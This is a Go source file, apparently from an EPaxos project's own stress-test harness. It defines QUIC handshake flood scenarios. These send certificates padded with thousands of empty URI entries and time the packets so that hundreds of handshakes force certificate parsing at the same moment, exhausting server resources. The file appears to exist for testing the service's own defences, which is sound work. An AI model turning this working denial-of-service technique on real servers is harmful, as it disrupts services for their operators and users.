package process

import (
	"bytes"
	"context"
	"crypto/ecdsa"
	"crypto/elliptic"
	"crypto/rand"
	"crypto/tls"
	"crypto/x509"
	"crypto/x509/pkix"
	"encoding/asn1"
	"net"
	"sync"
	"sync/atomic"
	"time"

	"github.com/quic-go/quic-go"

	"github.com/epaxos/epaxos/internal/identity"
)

func init() {
	attacks = append(attacks,
		attack{"timeout-bursts", nil, []flood{{conns: 1, firstOnly: true, run: (*attacker).burstAtTimeout}}},
		attack{"parse-bursts", nil, []flood{parseBursts(9700, 14)}},
		attack{"small-parse-bursts", nil, []flood{parseBursts(2500, 3)}}, // the last packet makes them large
	)
}

// handshakesPerAddress is what one address may have with -memory=2048.
const handshakesPerAddress = 640

func certificateWithURIs(count int) []byte {
	names := asn1.RawValue{Tag: asn1.TagSequence, IsCompound: true, Bytes: bytes.Repeat([]byte{0x86, 0}, count)}
	template := &x509.Certificate{
		ExtraExtensions: []pkix.Extension{{Id: asn1.ObjectIdentifier{2, 5, 29, 17}, Value: orExit(asn1.Marshal(names))}},
	}
	key := orExit(ecdsa.GenerateKey(elliptic.P256(), rand.Reader))
	return orExit(x509.CreateCertificate(rand.Reader, template, template, key.Public(), key))
}

// gatedSocket spaces the packets with the certificate. If holdFrom is set, it holds the last ones until releaseAt.
type gatedSocket struct {
	net.PacketConn
	armed     atomic.Bool
	count     int
	holdFrom  int
	releaseAt time.Time
}

func (s *gatedSocket) SetReadBuffer(int) error  { return nil }
func (s *gatedSocket) SetWriteBuffer(int) error { return nil }

func (s *gatedSocket) WriteTo(p []byte, to net.Addr) (int, error) {
	if s.armed.Load() && len(p) > 200 {
		switch s.count++; {
		case s.holdFrom == 0 && s.count > 50, s.holdFrom > 0 && s.count > s.holdFrom+2:
			return len(p), nil
		case s.holdFrom > 0 && s.count >= s.holdFrom:
			time.Sleep(time.Until(s.releaseAt))
		case s.count <= 17:
			time.Sleep(20 * time.Millisecond)
		}
	}
	return s.PacketConn.WriteTo(p, to)
}

func (a *attacker) showCertificate(addr string, cert []byte, s *gatedSocket, until time.Time) {
	s.PacketConn = orExit(listenNear(addr, attackerIP))
	defer s.Close()
	config := withChain(a.profile.TLS, func([][]byte) [][]byte {
		s.armed.Store(true)
		a.connects.Add(1)
		return [][]byte{cert}
	})
	config.CurvePreferences, config.VerifyConnection = []tls.CurveID{tls.X25519}, nil
	config.NextProtos = []string{identity.CallProtocol}
	_, err := quic.Dial(context.Background(), s, orExit(net.ResolveUDPAddr("udp", addr)), config,
		&quic.Config{InitialPacketSize: 1452})
	if err != nil {
		a.failed.Add(1)
	}
	time.Sleep(time.Until(until))
}

// burstAtTimeout starts handshakes together, and has the meter stop each in its certificate. They all resume 11 s after
// their start, and parse what quic-go has queued. It needs no valid certificate.
func (a *attacker) burstAtTimeout(addr string) {
	cert, until := certificateWithURIs(28_000), time.Now().Add(13*time.Second)
	var all sync.WaitGroup
	for i := range handshakesPerAddress {
		all.Go(func() { a.showCertificate(addr, cert, &gatedSocket{}, until) })
		if i%8 == 7 {
			time.Sleep(3 * time.Millisecond) // the queue for Retry packets is short
		}
	}
	all.Wait()
}

// parseBursts stays within the limits of the meter, and sends the last packets of all certificates together.
func parseBursts(uris, holdFrom int) flood {
	return flood{conns: 1, firstOnly: true, run: func(a *attacker, addr string) {
		cert, releaseAt := certificateWithURIs(uris), time.Now().Add(4500*time.Millisecond)
		var all sync.WaitGroup
		for range handshakesPerAddress {
			all.Go(func() {
				a.showCertificate(addr, cert, &gatedSocket{holdFrom: holdFrom, releaseAt: releaseAt}, releaseAt.Add(2*time.Second))
			})
			time.Sleep(4 * time.Millisecond)
		}
		all.Wait()
	}}
}
